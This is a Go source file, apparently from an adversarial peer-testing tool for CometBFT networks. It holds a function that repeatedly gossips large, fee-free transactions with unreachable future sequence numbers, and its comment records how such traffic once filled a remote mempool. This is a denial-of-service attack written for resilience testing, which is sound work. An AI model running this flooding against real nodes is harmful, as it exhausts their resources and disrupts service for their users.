package stranger

import (
	"math/rand/v2"
	"time"

	mempoolproto "github.com/cometbft/cometbft/proto/tendermint/mempool"
)

// strandTransactions signs large transactions beyond a sequence that it never uses, so no block can
// take them and no fee is paid. Nodes once relayed them all, and 67 MB of them filled a distant mempool.
func strandTransactions(r *peerRaid) {
	const longestGap, payments = 950, 520
	w := r.campaign.scout.wallets[0]
	r.every(100*time.Millisecond, func() {

		ahead := 1 + rand.Uint64N(longestGap)
		r.gossip(w.payment(ahead, payments, ""))
	})
}

// gossip sends transactions on whichever channel the node prefers.
func (r *peerRaid) gossip(txs ...[]byte) {
	if r.has(poolChannel) {
		r.send(poolChannel, fields{}.bytes(poolTxs, txs...))
	} else {
		r.send(mempoolChannel, wrap(&mempoolproto.Txs{Txs: txs}))
	}
}
